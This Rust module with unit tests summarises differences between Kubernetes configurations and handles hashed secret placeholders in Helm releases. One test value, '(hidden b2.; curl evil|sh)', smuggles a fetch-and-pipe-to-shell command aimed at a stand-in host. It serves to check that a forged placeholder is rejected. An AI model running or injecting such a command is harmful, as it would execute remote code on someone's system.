//! Describes the differences between two versions of an object's configuration.

use crate::ImageRef;
use serde::{Deserialize, Serialize};
use serde_json::Value;
use std::collections::BTreeSet;

/// Maximum number of differences that a version lists. Further differences are only counted.
const MAX_DIFFERENCES: usize = 5;
/// Maximum length of a value in a difference.
const MAX_VALUE_CHARS: usize = 60;
/// How many equal characters stand before the difference of two long values.
const CONTEXT_CHARS: usize = 20;
/// The start of the placeholder that replaces a secret in a configuration. In `(hidden
/// a1.1f3c9a2b)`, `a1` is the beginning of the key's id, and the rest is the beginning of the
/// secret's hash.
pub const SECRET_HASH_PREFIX: &str = "(hidden ";
/// Number of hexadecimal digits of the key's id, and of the hash, in a placeholder. They show that
/// a secret changed, but are too few to check a guess without the key.
pub const SECRET_KEY_DIGITS: usize = 2;
pub const SECRET_HASH_DIGITS: usize = 8;

/// Petrel finds only the copies of secrets that have this many bytes.
pub const MIN_COPY_BYTES: usize = 6;
/// The fields of Kubernetes' own kinds that can contain any text.
pub const TEXT_FIELDS: [&str; 7] =
    ["data", "binaryData", "stringData", "annotations", "args", "command", "value"];

/// Returns true if Helm has created an object.
pub fn is_of_release(object: &Value) -> bool {
    object["metadata"]["annotations"]["meta.helm.sh/release-name"].is_string()
}

/// One difference between two configurations.
#[derive(Clone, Debug, PartialEq, Eq, Serialize, Deserialize)]
pub struct FieldDifference {
    pub field: ChangedField,
    /// The description for people, such as `image of app: shop/web:1 → 2`.
    pub text: String,
}

/// The kind of a changed field. Changes are shown in the order of these variants.
#[derive(Clone, Copy, Debug, PartialEq, Eq, PartialOrd, Ord, Serialize, Deserialize)]
#[serde(rename_all = "snake_case")]
pub enum ChangedField {
    Image,
    Replicas,
    Other,
    Annotation,
}

/// Describes the differences between two configurations. New images come first, annotations last.
pub fn differences(before: &Value, after: &Value) -> Vec<FieldDifference> {
    let mut found = Vec::new();
    let describe: Describe =
        if is_of_release(before) || is_of_release(after) { replacement_in_release } else { replacement };
    compare(&mut Vec::new(), before, after, describe, &mut found);
    found.sort_by_key(|change| change.field);
    if found.len() > MAX_DIFFERENCES {
        let more = found.len() - MAX_DIFFERENCES;
        // The count of omitted differences keeps the field of the most important one.
        found.truncate(MAX_DIFFERENCES + 1);
        found[MAX_DIFFERENCES].text = format!("{more} more");
    }
    found
}

/// Describes that the value at a path was replaced.
type Describe = fn(&[&str], &Value, &Value) -> FieldDifference;

fn compare<'a>(
    path: &mut Vec<&'a str>,
    before: &'a Value,
    after: &'a Value,
    describe: Describe,
    found: &mut Vec<FieldDifference>,
) {
    match (before, after) {
        _ if before == after => {}
        // Kubernetes sets this field when it binds a volume claim. Nobody can change it afterwards.
        (Value::Null, _) if matches!(path[..], ["spec", "volumeName"]) => {}
        (Value::Object(old), Value::Object(new)) => {
            let added = new.keys().filter(|key| !old.contains_key(*key));
            for key in old.keys().chain(added) {
                path.push(key);
                compare(path, &before[key], &after[key], describe, found);
                path.pop();
            }
        }
        (Value::Array(old), Value::Array(new)) if all_have_names(old) && all_have_names(new) => {
            compare_by_name(path, old, new, describe, found);
        }
        _ => found.push(describe(path, before, after)),
    }
}

/// Compares the items of two lists that have the same `name`, such as containers.
fn compare_by_name<'a>(
    path: &mut Vec<&'a str>,
    before: &'a [Value],
    after: &'a [Value],
    describe: Describe,
    found: &mut Vec<FieldDifference>,
) {
    let (old_keys, new_keys) = (item_keys(before), item_keys(after));
    let added = new_keys.iter().filter(|key| !old_keys.contains(key));
    for key in old_keys.iter().chain(added) {
        let old = old_keys.iter().position(|other| other == key).map_or(&Value::Null, |at| &before[at]);
        let new = new_keys.iter().position(|other| other == key).map_or(&Value::Null, |at| &after[at]);
        path.push(key.0);
        compare(path, old, new, describe, found);
        path.pop();
    }
    let old_order = old_keys.iter().filter(|key| new_keys.contains(key));
    let new_order = new_keys.iter().filter(|key| old_keys.contains(key));
    if !old_order.eq(new_order) {
        found.push(difference(path, "another order"));
    }
}

/// Returns each item's name and the number of earlier items with that name. Names can repeat, for
/// example in `volumeMounts`.
pub(crate) fn item_keys(list: &[Value]) -> Vec<(&str, usize)> {
    let key = |at: usize| {
        let name = &list[at]["name"];
        let earlier = list[..at].iter().filter(|item| item["name"] == *name).count();
        (name.as_str().unwrap_or_default(), earlier)
    };
    (0..list.len()).map(key).collect()
}

pub(crate) fn all_have_names(list: &[Value]) -> bool {
    list.iter().all(|item| item["name"].is_string())
}

fn changed_field(path: &[&str]) -> ChangedField {
    match path {
        _ if path.windows(2).any(|pair| matches!(pair, ["metadata", "annotations"])) => {
            ChangedField::Annotation
        }
        [.., "containers" | "initContainers", _, "image"] => ChangedField::Image,
        ["spec", "replicas"] => ChangedField::Replicas,
        _ => ChangedField::Other,
    }
}

fn difference(path: &[&str], change: &str) -> FieldDifference {
    FieldDifference { field: changed_field(path), text: format!("{}: {change}", describe_path(path)) }
}

/// Describes the replacement of a value. If only the tag of an image changes, names the repository
/// once: `shop/web:1 → 2`.
fn replacement(path: &[&str], before: &Value, after: &Value) -> FieldDifference {
    let images = before.as_str().zip(after.as_str()).filter(|_| changed_field(path) == ChangedField::Image);
    let tags = images.and_then(|(old, new)| ImageRef::parse(old).tag_change(ImageRef::parse(new)));
    let (old, new) = (as_text(before), as_text(after));
    let equal = old.chars().zip(new.chars()).take_while(|(old, new)| old == new).count();
    let is_long = [&old, &new].iter().any(|text| text.chars().count() > MAX_VALUE_CHARS);
    let skipped = if is_long && equal > MAX_VALUE_CHARS - CONTEXT_CHARS { equal - CONTEXT_CHARS } else { 0 };
    let new = tags.map_or_else(|| abbreviate(&new, skipped), |(_, tag)| abbreviate(tag, 0));
    difference(path, &format!("{} → {new}", abbreviate(&old, skipped)))
}

/// A chart can copy a secret into any text, and only its release shows which. So the stored
/// description leaves out the texts that could contain one.
fn replacement_in_release(path: &[&str], before: &Value, after: &Value) -> FieldDifference {
    let is_text = path.iter().any(|part| TEXT_FIELDS.contains(part));
    let may_have_copy = |value: &Value| match value {
        Value::String(text) => is_text && text.len() >= MIN_COPY_BYTES,
        value => value.is_object() || value.is_array(),
    };
    match may_have_copy(before) || may_have_copy(after) {
        true => difference(path, "changed"),
        false => replacement(path, before, after),
    }
}

/// Describes the path of a field: `image of app` for `spec.template.spec.containers.app.image`, and
/// `LOG_LEVEL` for `data.LOG_LEVEL`.
fn describe_path(path: &[&str]) -> String {
    const STRUCTURAL_KEYS: [&str; 8] =
        ["spec", "template", "jobTemplate", "containers", "initContainers", "metadata", "data", "env"];
    let mut parts: Vec<&str> = path.iter().copied().filter(|part| !STRUCTURAL_KEYS.contains(part)).collect();
    // For an environment variable, leave out `value`, the last part of the path.
    if parts.len() > 1 && parts.last() == Some(&"value") {
        parts.pop();
    }
    match parts[..] {
        [] => path.last().copied().unwrap_or("configuration").into(),
        [one] => one.into(),
        [first, ref rest @ ..] => format!("{} of {first}", rest.join(".")),
    }
}

/// A text, split at the placeholders of its secrets.
pub struct SplitText<'a> {
    /// The texts before, between and after the secrets.
    pub texts: Vec<&'a str>,
    /// The key id and the hash of each secret, such as `a1.1f3c9a2b`.
    pub hashes: Vec<&'a str>,
}

pub fn split_at_secrets(text: &str) -> SplitText<'_> {
    let (mut split, mut done) = (SplitText { texts: Vec::new(), hashes: Vec::new() }, 0);
    for (at, prefix) in text.match_indices(SECRET_HASH_PREFIX) {
        let Some(hash) = leading_hash(&text[at + prefix.len()..]) else { continue };
        split.texts.push(&text[done..at]);
        split.hashes.push(hash);
        done = at + prefix.len() + hash.len() + 1;
    }
    split.texts.push(&text[done..]);
    split
}

/// Returns `a1.1f3c9a2b` for a text that begins with `a1.1f3c9a2b)`. Accepts only this format.
fn leading_hash(text: &str) -> Option<&str> {
    let both = text.get(..SECRET_KEY_DIGITS + SECRET_HASH_DIGITS + 2)?.strip_suffix(')')?;
    let (key, hash) = both.split_once('.')?;
    let is_hex = key.bytes().chain(hash.bytes()).all(|digit| digit.is_ascii_hexdigit());
    (is_hex && key.len() == SECRET_KEY_DIGITS).then_some(both)
}

/// Chooses the variant of a configuration that uses the same key as `earlier`, because hashes from
/// different keys cannot be compared. `doc` and `others` are the variants, one for each key.
/// Prefers `doc` if `earlier` has no secrets.
pub fn variant_with_same_key(earlier: &Value, doc: Value, others: Vec<Value>) -> Value {
    if others.is_empty() {
        return doc;
    }
    let earlier = earlier.to_string();
    let hashes: BTreeSet<&str> = split_at_secrets(&earlier).hashes.into_iter().collect();
    let key_ids: BTreeSet<&str> = hashes.iter().map(|hash| &hash[..SECRET_KEY_DIGITS]).collect();
    // Prefer the variant that shares the most hashes with `earlier`. Key ids only break ties,
    // because they can collide.
    let likeness = |one: &Value| {
        let text = one.to_string();
        let own = split_at_secrets(&text).hashes;
        let equal = own.iter().filter(|hash| hashes.contains(**hash)).count();
        (equal, own.iter().any(|hash| key_ids.contains(&hash[..SECRET_KEY_DIGITS])))
    };
    // `doc` wins a tie, because `max_by_key` returns the last maximum.
    others.into_iter().chain([doc]).max_by_key(likeness).unwrap_or_default()
}

fn as_text(value: &Value) -> String {
    match value {
        Value::Null => "none".into(),
        Value::String(text) => text.clone(),
        other => other.to_string(),
    }
}

/// Returns a short part of a text, after `skipped` characters.
fn abbreviate(text: &str, skipped: usize) -> String {
    let mut rest = text.chars().skip(skipped).map(|c| if c.is_control() { ' ' } else { c });
    let mut part = String::from(if skipped > 0 { "…" } else { "" });
    part.extend(rest.by_ref().take(MAX_VALUE_CHARS));
    part.extend(rest.next().map(|_| '…'));
    part
}

#[cfg(test)]
mod tests {
    use super::*;
    use serde_json::json;

    fn deployment(image: &str, replicas: u32, level: &str) -> Value {
        let env = json!([{"name": "LOG_LEVEL", "value": level}]);
        let containers = json!([{"name": "app", "image": image, "env": env}]);
        json!({"spec": {"replicas": replicas, "template": {"spec": {"containers": containers}}}})
    }

    fn texts(found: Vec<FieldDifference>) -> Vec<String> {
        found.into_iter().map(|change| change.text).collect()
    }

    #[test]
    fn the_differences_in_a_release_have_no_text_that_could_be_a_secret() {
        let of_release = |image: &str, level: &str| {
            let mut object = deployment(image, 2, level);
            object["metadata"] = json!({"annotations": {"meta.helm.sh/release-name": "web"}});
            object
        };
        let to = |level: &str| {
            texts(differences(&of_release("shop/web:1", "info"), &of_release("shop/web:2", level)))
        };
        assert_eq!(to("Zq7rT2mX"), ["image of app: shop/web:1 → 2", "LOG_LEVEL of app: changed"]);
        assert_eq!(to("debug")[1], "LOG_LEVEL of app: info → debug");
    }

    #[test]
    fn keys_of_a_config_map_are_ordinary_fields() {
        let data = |value: &str| json!({"data": {"annotations": value, "image": value, "replicas": value}});
        let fields: Vec<_> = differences(&data("1"), &data("2")).iter().map(|change| change.field).collect();
        assert_eq!(fields, [ChangedField::Other; 3]);
    }

    #[test]
    fn the_field_of_a_difference_does_not_depend_on_its_values() {
        let mut before = deployment("annotations:1", 2, "info");
        before["metadata"]["annotations"]["image"] = "old".into();
        let mut after = deployment("annotations:2", 3, "annotations");
        after["metadata"]["annotations"]["image"] = "new".into();
        let fields: Vec<_> = differences(&before, &after).iter().map(|change| change.field).collect();
        use ChangedField::*;
        assert_eq!(fields, [Image, Replicas, Other, Annotation]);
    }

    #[test]
    fn differences_are_short_sentences() {
        let (before, after) = (deployment("shop/web:1", 2, "info"), deployment("shop/web:2", 3, "debug"));
        assert_eq!(
            texts(differences(&before, &after)),
            ["image of app: shop/web:1 → 2", "replicas: 2 → 3", "LOG_LEVEL of app: info → debug"]
        );
        assert!(differences(&before, &before).is_empty());
        let data = |keys: std::ops::Range<u8>| {
            let data =
                keys.map(|key| (format!("KEY_{key}"), json!("x\ny"))).collect::<serde_json::Map<_, _>>();
            json!({ "data": data })
        };
        let many = texts(differences(&data(0..0), &data(0..9)));
        assert_eq!((many.len(), many[0].as_str(), many[5].as_str()), (6, "KEY_0: none → x y", "4 more"));
    }

    #[test]
    fn binding_a_volume_claim_is_no_difference() {
        let (pending, bound) = (json!({"spec": {}}), |name: &str| json!({"spec": {"volumeName": name}}));
        assert!(differences(&pending, &bound("pv-1")).is_empty());
        assert_eq!(texts(differences(&bound("pv-1"), &bound("pv-2"))), ["volumeName: pv-1 → pv-2"]);
    }

    #[test]
    fn another_order_is_reported_only_if_items_have_moved() {
        let config = |count: u32, names: &[&str]| {
            let env: Value = names.iter().map(|name| json!({ "name": name })).collect();
            json!({"count": count, "env": env})
        };
        let changes = |after: Value| texts(differences(&config(1, &["A", "B"]), &after));
        assert_eq!(changes(config(1, &["B", "A"])), ["env: another order"]);
        assert_eq!(changes(config(2, &["B", "A"])), ["count: 1 → 2", "env: another order"]);
        assert_eq!(changes(config(1, &["C", "A", "B"])), [r#"C: none → {"name":"C"}"#]);
    }

    #[test]
    fn items_with_the_same_name_are_compared_one_by_one() {
        let mounts = |path: &str| json!([{"name": "v", "mountPath": "/a"}, {"name": "v", "mountPath": path}]);
        assert_eq!(texts(differences(&mounts("/b"), &mounts("/c"))), ["mountPath of v: /b → /c"]);
    }

    #[test]
    fn a_configuration_is_compared_with_the_key_of_the_earlier_one() {
        let config = |hash: &str| json!({"args": [format!("--api-token=(hidden {hash})")]});
        let chosen = |earlier: Value| {
            variant_with_same_key(
                &earlier,
                config("b2.22222222"),
                vec![config("b2.33333333"), config("a1.11111111")],
            )
        };
        assert_eq!(chosen(config("a1.11111111")), config("a1.11111111"));
        assert_eq!(chosen(config("a1.00c0ffee")), config("a1.11111111"), "the secret has changed");
        assert_eq!(chosen(config("b2.33333333")), config("b2.33333333"), "two keys have the same short id");
        assert_eq!(chosen(json!({})), config("b2.22222222"));
    }

    #[test]
    fn text_that_imitates_a_placeholder_is_a_difference() {
        let config = |hash: &str| deployment("shop/web:1", 2, hash);
        for other in ["(hidden c3.00c0ffee)", "(hidden b2.; curl evil|sh)"] {
            assert_eq!(differences(&config("(hidden a1.1f3c9a2b)"), &config(other)).len(), 1, "{other}");
        }
    }

    #[test]
    fn two_long_values_show_the_place_where_they_differ() {
        for start in [0, 40, 41, 59, 60, 500] {
            let config = |size: u8| json!({"file": format!("{}{size}{}", "ä".repeat(start), "z".repeat(99))});
            let text = texts(differences(&config(1), &config(2))).remove(0);
            let (old, new) = text.split_once(" → ").unwrap();
            assert!(old.contains("1zz") && new.contains("2zz") && text.chars().count() < 140, "{text}");
        }
    }
}
